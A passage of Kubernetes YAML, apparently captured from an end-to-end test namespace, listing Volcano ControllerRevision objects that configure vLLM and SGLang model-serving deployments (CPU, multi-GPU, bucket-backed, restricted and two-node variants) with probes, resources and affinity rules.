          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:33185
          - name: VLLM_CPU_KVCACHE_SPACE
            value: "1"
          image: vllm/vllm-openai-cpu:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            requests:
              cpu: "1"
              memory: 5Gi
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            - name: VLLM_CPU_KVCACHE_SPACE
              value: "1"
            image: vllm/vllm-openai-cpu:v0.36.0
            name: vllm
            resources:
              requests:
                cpu: "1"
                memory: 5Gi
      name: server
    route:
      models:
      - cpu
    weightsModel: org/dense
  weights:
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: ec38519bddc67424eec5ae7fd2c5d9d5
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-01T17:36:08Z"
  labels:
    modelserving.volcano.sh/name: cpu
    modelserving.volcano.sh/revision: 5675c9c6f5
  name: cpu-5675c9c6f5
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: cpu
    uid: 9ba296a5-fb62-4e57-9b9f-49ba72b66849
  uid: 17b8bd43-e7f0-42fe-8891-5b783ec6788e
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --data-parallel-size=2
          - --enable-expert-parallel
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=experts
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:33185
          - name: VLLM_ENGINE_READY_TIMEOUT_S
            value: "3600"
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "2"
            requests:
              cpu: "2"
              memory: 12Gi
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --data-parallel-size=2
            - --enable-expert-parallel
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "2"
              requests:
                cpu: "2"
                memory: 12Gi
      name: server
    route:
      models:
      - experts
    weightsModel: org/experts
  weights:
    claimName: models
    model: org/experts
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: cb880de5f790dfba8b6353de4478a4b5
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-01T17:36:15Z"
  labels:
    modelserving.volcano.sh/name: experts
    modelserving.volcano.sh/revision: 6f787dfc89
  name: experts-6f787dfc89
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: experts
    uid: 343effb0-b910-4485-a41f-107b0be3bce7
  uid: d6ef1fb0-7d02-49e3-b9a4-0480471d4ff2
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=one-gpu
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:33185
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
    route:
      models:
      - one-gpu
    weightsModel: org/dense
  weights:
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 71d4696cee2f5599922dfe0e6747ad3f
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-01T17:36:06Z"
  labels:
    modelserving.volcano.sh/name: one-gpu
    modelserving.volcano.sh/revision: 86c7959bf5
  name: one-gpu-86c7959bf5
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: one-gpu
    uid: 798a3b5d-1c7a-408a-8233-74c731d6f525
  uid: e213af20-7854-4812-b0df-ce82c9b784cc
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - s3://models/tuned
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=own-bucket
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          env:
          - name: RUNAI_STREAMER_MEMORY_LIMIT
            value: "0"
          envFrom:
          - secretRef:
              name: bucket
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - s3://models/tuned
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: RUNAI_STREAMER_MEMORY_LIMIT
              value: "0"
            envFrom:
            - secretRef:
                name: bucket
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
    route:
      models:
      - own-bucket
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 14213636030ace4760c784dfc9a5db22
  creationTimestamp: "2027-01-01T17:35:50Z"
  labels:
    modelserving.volcano.sh/name: own-bucket
    modelserving.volcano.sh/revision: 66b67cc59
  name: own-bucket-66b67cc59
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-bucket
    uid: 0c2d6569-7134-44a5-9492-f7af68d61a6a
  uid: bedc8f97-2a46-40be-a43a-e8c2e2850936
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - /mnt/weights/tuned
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=own-claim
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          env:
          - name: HF_HUB_OFFLINE
            value: "1"
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /mnt/weights
            name: weights
            readOnly: true
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - name: weights
          persistentVolumeClaim:
            claimName: models
            readOnly: true
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - /mnt/weights/tuned
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_HUB_OFFLINE
              value: "1"
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
            volumeMounts:
            - mountPath: /mnt/weights
              name: weights
              readOnly: true
          volumes:
          - name: weights
            persistentVolumeClaim:
              claimName: models
              readOnly: true
      name: server
    route:
      models:
      - own-claim
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 1462df28b29737e2ed64f55a4bdd9f25
  creationTimestamp: "2027-01-01T17:35:51Z"
  labels:
    modelserving.volcano.sh/name: own-claim
    modelserving.volcano.sh/revision: 5c99df4498
  name: own-claim-5c99df4498
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-claim
    uid: c5ea7c2c-00f9-4e43-9dc4-cc6073c3bb38
  uid: e755f009-360d-4de8-8040-7675932d56c0
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=restricted
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: VLLM_LOGGING_LEVEL
            value: DEBUG
          - name: HF_ENDPOINT
            value: http://127.0.0.1:33185
          - name: HTTPS_PROXY
            value: http://proxy.example:3128
          - name: HTTP_PROXY
            value: http://proxy.example:3128
          - name: NO_PROXY
            value: localhost,127.0.0.1,0.0.0.0,.svc,.cluster.local,10.0.0.0/8,172.16.0.0/12,192.168.0.0/16,100.64.0.0/10,.e2e-4tgpd
          - name: USER
            value: vllm
          - name: XDG_CACHE_HOME
            value: /var/cache/vllm
          - name: HOME
            value: /var/cache/vllm
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              cpu: "2"
              memory: 16Gi
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          securityContext:
            allowPrivilegeEscalation: false
            capabilities:
              drop:
              - ALL
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
          - mountPath: /var/cache/vllm
            name: vllm-cache
        enableServiceLinks: false
        securityContext:
          runAsNonRoot: true
          runAsUser: 65532
          seccompProfile:
            type: RuntimeDefault
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
        - emptyDir: {}
          name: vllm-cache
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: VLLM_LOGGING_LEVEL
              value: DEBUG
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            - name: HTTPS_PROXY
              value: http://proxy.example:3128
            - name: HTTP_PROXY
              value: http://proxy.example:3128
            - name: NO_PROXY
              value: localhost,127.0.0.1,0.0.0.0,.svc,.cluster.local,10.0.0.0/8,172.16.0.0/12,192.168.0.0/16,100.64.0.0/10,.e2e-4tgpd
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                cpu: "2"
                memory: 16Gi
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
            securityContext:
              allowPrivilegeEscalation: false
              capabilities:
                drop:
                - ALL
          securityContext:
            runAsNonRoot: true
            runAsUser: 65532
            seccompProfile:
              type: RuntimeDefault
      name: server
    route:
      models:
      - restricted
    weightsModel: org/dense
  weights:
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 835844a719a46483cc5c02f63fe9cf15
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-01T17:36:12Z"
  labels:
    modelserving.volcano.sh/name: restricted
    modelserving.volcano.sh/revision: 84c4777bc6
  name: restricted-84c4777bc6
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: restricted
    uid: f5482a6d-4b5b-4b23-b72e-946b32430164
  uid: 35759d09-cc3d-4f27-a7a6-02831c3c6388
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --tool-call-parser=qwen
          - --reasoning-parser=qwen3
          - --served-model-name=sglang
          - --port=30000
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          command:
          - sglang
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:33185
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: sglang
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
    route:
      models:
      - sglang
    weightsModel: org/dense
  weights:
    claimName: models
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 2142ded7ef1d0aa23eb9ff8a7f7151c5
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: HuggingFace/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-01T17:36:13Z"
  labels:
    modelserving.volcano.sh/name: sglang
    modelserving.volcano.sh/revision: 6b57594b75
  name: sglang-6b57594b75
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang
    uid: af1db15f-7bcd-4d41-86cd-f2c617d3d751
  uid: e9ed03ae-286c-48e9-9b98-bc511d95abbd
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=shared-gpu
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:33185
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
    route:
      models:
      - shared-gpu
    weightsModel: org/dense
  weights:
    hostPath: /mnt/models
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 33f41103a2c3b979b722141afa095976
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-01T17:36:17Z"
  labels:
    modelserving.volcano.sh/name: shared-gpu
    modelserving.volcano.sh/revision: 77b4474d5b
  name: shared-gpu-77b4474d5b
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: shared-gpu
    uid: 5df53f0b-f86d-4683-aefa-779414a7c93f
  uid: 184732af-4564-4af8-98d4-2ae3be959eab
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --pipeline-parallel-size=2
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --kv-cache-dtype=fp8
          - --served-model-name=two-nodes
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:33185
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 360
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --pipeline-parallel-size=2
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --kv-cache-dtype=fp8
          - --served-model-name=two-nodes
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --headless
          - --distributed-timeout-seconds=1800
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:33185
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --pipeline-parallel-size=2
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            - --kv-cache-dtype=fp8
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      workerReplicas: 1
    route:
      models:
      - two-nodes
    weightsModel: org/dense
  weights:
    claimName: models
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: f4797200a1c5f3e29e609970372d6371
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-01T17:36:10Z"
  labels:
    modelserving.volcano.sh/name: two-nodes
    modelserving.volcano.sh/revision: 6476d458d9
  name: two-nodes-6476d458d9
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: two-nodes
    uid: 657c43a7-5cdd-4e5d-8b10-d330b4671290
  uid: d24a963d-08ba-4100-bd48-bb74d3173c65
revision: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: adapter
  creationTimestamp: "2027-01-01T17:35:49Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: adapter-0
    modelserving.volcano.sh/group-name: adapter-0
    modelserving.volcano.sh/name: adapter
    modelserving.volcano.sh/revision: 7fb74c8f88
  name: adapter-0
  namespace: e2e-4tgpd
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
